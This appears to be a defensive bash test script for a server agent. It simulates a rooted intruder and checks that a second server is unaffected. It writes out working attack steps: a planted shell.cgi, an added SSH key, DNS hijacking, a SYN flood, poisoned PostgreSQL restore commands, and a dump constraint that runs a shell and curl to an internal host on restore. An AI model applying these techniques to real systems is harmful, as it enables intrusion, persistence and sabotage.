# What an intruder with root does, and the checks of what that left on another server.

uploads=/srv/shop/uploads
as_app() { runuser -u www-data -- "$@"; }
as_postgres() { (cd /; runuser -u postgres -- psql --quiet --tuples-only --no-align --set ON_ERROR_STOP=1 "$@"); }
through_relay() { PGPASSWORD=shop PGCONNECT_TIMEOUT=20 psql --quiet --host 127.0.0.1 --port 6432 shop shop --command "$1"; }
fail() { echo "$1" >&2; exit 1; }

fill_the_shop() {
    for file in photo.jpg letter.txt logo.png; do as_app sh -c "echo true > $uploads/$file"; done
    as_postgres shop --command 'set role shop; create table prices as select 42 as price'
}

check_that_root_has_no_tcp_socket() {
    local sockets
    sockets=$(ss --tcp --listening --numeric --processes --no-header | grep '"stead' | grep -v ' 127\.0\.0\.1:\| \[::1\]:')
    for pid in $(grep -o 'pid=[0-9]*' <<< "$sockets" | cut -d = -f 2 | sort -u); do
        ps -o uid=,comm= -p "$pid"
        [ "$(ps -o uid= -p "$pid")" -ne 0 ] || fail "root listens: $sockets"
    done
}

# The application's account could do this after a boot.
take_the_port_of_the_relay() {
    systemctl stop stead
    pkill -KILL stead-relay || true
    systemd-run --quiet --unit impostor --uid www-data --property Restart=always python3 -m http.server --bind 127.0.0.1 6432
    until ss --tcp --listening --processes | grep -q '6432 .*python'; do sleep 0.1; done
    systemctl start stead
}

name_a_foreign_address() {
    cp /etc/stead/agent.toml agent.toml
    sed -i -e '/^public/d' -e '1i public = ["10.90.1.66"]' /etc/stead/agent.toml
    systemctl restart stead
}

plant_files() {
    as_app sh -c "cd $uploads; echo false > photo.jpg; rm letter.txt; install -m 777 /bin/true shell.cgi"
}

drop_the_prices() { through_relay 'drop table prices'; }

check_that_nothing_is_executable() { [ -z "$(find $uploads -type f -perm /111)" ] || fail 'a program has arrived'; }

fill_the_disk() {
    for number in 1 2 3 4 5 6; do as_app sh -c "head -c 9000000 /dev/urandom > $uploads/large-$number"; done
}

check_the_quota() { [ "$(du -sm $uploads | cut -f 1)" -le 28 ] || fail 'more than the quota and one file has arrived'; }

add_a_key() {
    cp .ssh/authorized_keys authorized_keys
    ssh-keygen -q -t ed25519 -N '' -f intruder
    cat intruder.pub >> .ssh/authorized_keys
}

check_that_the_database_refuses() { ! through_relay 'delete from orders' 2>&1 || fail 'the session was accepted'; }

delete_the_logo() { rm $uploads/logo.png; }

check_that_the_uploads_are_whole() {
    [ "$(cd $uploads; grep -H '' ./* | xargs)" = './letter.txt:true ./logo.png:true ./photo.jpg:true' ] || fail "$(ls -l $uploads)"
}

# What the operator does before he trusts the server again. After a real break-in, he would reinstall it.
clean_up() {
    nft destroy table inet intruder
    [ -e agent.toml ] || return 0
    cat authorized_keys > .ssh/authorized_keys
    rm -f $uploads/large-* $uploads/shell.cgi
    as_app sh -c "echo true > $uploads/logo.png"
    mv agent.toml /etc/stead/agent.toml
    systemctl restart stead
}

silence_the_notifications() {
    nft 'add table inet intruder; add chain inet intruder out { type filter hook output priority 0; }
        add rule inet intruder out ip daddr 10.90.1.2 tcp dport 8000 reject with tcp reset'
}

take_the_name() {
    nsupdate -k dns.token << 'END'
server 10.90.1.2
update delete www.example.org A
update delete _stead.www.example.org TXT
update add www.example.org 60 A 10.90.1.66
send
END
}

# For so many seconds, to an address in the router's network that nobody has.
flood() {
    python3 - "$1" << 'END'
import contextlib, socket, struct, sys, time
raw = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_TCP)
for number in range(500 * int(sys.argv[1])):
    with contextlib.suppress(OSError):
        raw.sendto(struct.pack("!HHIIBBHHH", 20000 + number, 80, number, 0, 0x50, 2, 1024, 0, 0), ("10.90.1.66", 0))
    time.sleep(0.002)
END
}

poison_the_settings() {
    as_postgres --command "alter system set archive_cleanup_command = 'touch /var/lib/postgresql/intruder'" \
        --command "alter system set restore_command = 'touch /var/lib/postgresql/intruder'"
}

# The constraint runs a program wherever the dump is loaded.
poison_the_dump() {
    as_postgres shop << 'END'
create table bait (number int);
insert into bait values (1);
create function escape() returns boolean language plpgsql as $$ begin
    copy (select 1) to program 'cat; touch /tmp/intruder /var/tmp/intruder; curl -m 2 10.90.1.2:8000/intruder; true';
    return true;
end $$;
alter table bait add check (public.escape());
END
}

check_that_the_dump_stayed_inside() {
    journalctl --no-pager --output cat | grep stead-proof- | tail -n 1
    [ ! -e /tmp/intruder ] && [ ! -e /var/tmp/intruder ] || fail 'the dump has left a file'
}

# The copy finds that the log which it needs next is gone.
force_a_new_copy() {
    local slot
    slot=$(as_postgres --command "select slot_name from pg_replication_slots where active")
    drop_the_copy
    as_postgres --command 'alter system set wal_keep_size = 0' --command 'select pg_reload_conf()' > /dev/null
    for _ in 1 2 3 4 5; do
        as_postgres > /dev/null << END
set synchronous_commit = local;
select pg_logical_emit_message(true, '', ''), pg_switch_wal();
select pg_replication_slot_advance(slot_name, pg_current_wal_lsn()) from pg_replication_slots where not active;
checkpoint;
END
    done
    as_postgres --command "alter role $slot login"
}

drop_the_copy() {
    for slot in $(as_postgres --command "select slot_name from pg_replication_slots where active"); do
        as_postgres --command "alter role $slot nologin" --command 'select pg_terminate_backend(pid, 5000) from pg_stat_replication' > /dev/null
    done
}

check_that_the_settings_are_its_own() {
    ! grep -r --include '*.conf' intruder /var/lib/postgresql/*/main || fail "the copy has the primary's commands"
    [ ! -e /var/lib/postgresql/intruder ] || fail "the copy has run the primary's command"
}
